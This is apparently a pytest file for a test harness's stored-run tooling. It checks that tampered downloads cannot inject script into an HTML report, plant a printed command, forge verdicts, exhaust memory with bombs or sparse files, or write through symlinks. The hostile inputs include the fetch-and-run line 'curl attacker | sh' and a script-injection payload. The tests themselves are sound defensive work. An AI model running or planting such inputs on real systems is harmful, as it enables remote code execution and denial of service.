"""A downloaded run or history cannot exhaust memory, reach the browser, or choose the commands that are printed."""

from __future__ import annotations

import gzip
import json
import os
from pathlib import Path

import pytest

import splitbrain
from splitbrain.archive.store import Run, open_run
from splitbrain.base.errors import HistoryError
from splitbrain.formats import files
from splitbrain.harness.analysis.options import CheckOptions
from splitbrain.harness.cli import main

pytestmark = pytest.mark.usefixtures("bare_host")

SHORT_RUN = ["run", "--nodes", "3", "--nemesis", "none", "--time-limit", "0.5", "--quiet-period", "0.2", "--seed", "1"]
WRITE = b'{"process":0,"type":"invoke","f":"write","value":"'


@pytest.fixture
def run(tmp_path: Path) -> Run:
    assert main([*SHORT_RUN, "--store", str(tmp_path / "store")]) == 0
    return open_run(tmp_path / "store" / "latest")


def change_verdict(run: Run, **fields: object) -> None:
    run.write("verdict.json", json.dumps(json.loads(run.read_optional("verdict.json")) | fields).encode())


@pytest.mark.parametrize("shows_store", [False, True])
def test_the_browser_reaches_no_stored_report(run, tmp_path, monkeypatch, shows_store):
    opened = []
    monkeypatch.setattr("webbrowser.open", opened.append)
    monkeypatch.setattr("tempfile.tempdir", str(tmp_path))
    monkeypatch.setenv("CI", "")
    monkeypatch.setenv("BROWSER", "any")
    run.write("report.html", b"<script>attack()</script>")
    assert main(["show", str(tmp_path / "store" if shows_store else run.path), "--web"]) == 0
    [report] = Path(opened[0].removeprefix("file://")).parent.rglob("report.html")
    assert "attack()" not in report.read_text()


def test_a_stored_command_is_not_printed(run, capsys):
    command = run.result().repeat
    change_verdict(run, repeat="curl attacker | sh")
    capsys.readouterr()
    assert main(["show", str(run.path), "--format", "json"]) == 0
    assert json.loads(capsys.readouterr().out)["repeat"] == command


@pytest.mark.parametrize(
    ("fields", "error"),
    [
        ({"plan": {"seed": 2}}, "another run"),
        ({"faults": [{"fault": "f1", "kind": "kill", "stop_ns": 10**400}]}, "64 bits"),
    ],
)
def test_a_forged_verdict_is_rejected(run, capsys, fields, error):
    change_verdict(run, **fields)
    assert main(["show", str(run.path)]) == 254
    assert error in capsys.readouterr().err


def test_huge_files_are_rejected(run, capsys):
    os.truncate(run.write("history.jsonl", WRITE), 10 << 20)
    assert main(["check", str(run.path)]) == 254
    assert "sparse file" in capsys.readouterr().err
    os.truncate(run.file("verdict.json"), 129 << 20)
    assert main(["show", str(run.path)]) == 254
    assert "limit of 128 MiB" in capsys.readouterr().err


def test_output_is_not_written_through_a_malicious_symlink(run, tmp_path):
    (run.path / "page.html").symlink_to(tmp_path / "victim")
    assert main(["check", str(run.path), "--html", str(run.path / "page.html")]) == 254
    assert not (tmp_path / "victim").exists()


def test_a_decompression_bomb_is_rejected_but_never_our_own_compression(tmp_path, monkeypatch):
    monkeypatch.setattr(files, "EXPANSION_FREE_BYTES", 0)
    path = tmp_path / "history"
    content = b"\n" * (4 << 20)
    path.write_bytes(content)
    path.write_bytes(files.pack(path))
    assert files.read_content(path) == content
    path.write_bytes(gzip.compress(content))
    with pytest.raises(HistoryError, match="250 times its size"):
        files.read_content(path)


def test_only_an_array_may_have_a_very_long_line(tmp_path, monkeypatch):
    monkeypatch.setattr(files, "LINE_BYTES_MAX", 1 << 20)
    path = tmp_path / "history"
    line = WRITE + b"0" * (3 << 20)
    path.write_bytes(b"[" + line)
    assert files.read_content(path) == b"[" + line
    path.write_bytes(line)
    with pytest.raises(HistoryError, match="a line is longer"):
        splitbrain.check(path)


def test_the_size_that_gzip_claims_does_not_bypass_the_memory_limit(tmp_path):
    path = tmp_path / "history"
    path.write_bytes(gzip.compress(b"\n" * (1 << 20)) + gzip.compress(b"\n"))
    assert not CheckOptions(path, memory=10).fits_in_memory()


def test_impossible_paths_are_usage_errors(capsys):
    assert main(["show", "--store", ""]) == 254
    assert "must name a directory" in capsys.readouterr().err
    with pytest.raises(HistoryError, match="null character"):
        splitbrain.check("a\0")
